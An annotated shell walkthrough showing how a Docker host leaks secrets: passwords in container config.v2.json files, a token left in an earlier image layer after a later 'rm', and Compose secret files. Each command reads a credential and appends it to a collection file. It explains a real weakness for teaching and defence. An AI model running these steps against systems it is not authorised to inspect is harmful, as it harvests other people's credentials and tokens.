# Docker saves each container's environment variables in its configuration
# file, in clear text. Look for a password there.
grep -o 'DB_PASSWORD=[^"]*' docker/containers/*/config.v2.json | tee found
#> DB_PASSWORD=...

# The Dockerfile copies a token into the image, and removes it in a later step.
cat shop/Dockerfile
#> COPY . /app
#> RUN rm /app/registry.token

# Each step is a layer of its own. The later layer only hides the file with a
# `.wh.` marker, so the earlier layer still has it.
find docker/overlay2 -name registry.token
#> docker/overlay2/.../diff/app/registry.token
cat docker/overlay2/*/diff/app/registry.token >> found

# A Compose secret is an ordinary file on the host. The Compose file says where
# it is.
grep file: shop/docker-compose.yml
#>     file: ./smtp.txt
cat shop/smtp.txt >> found
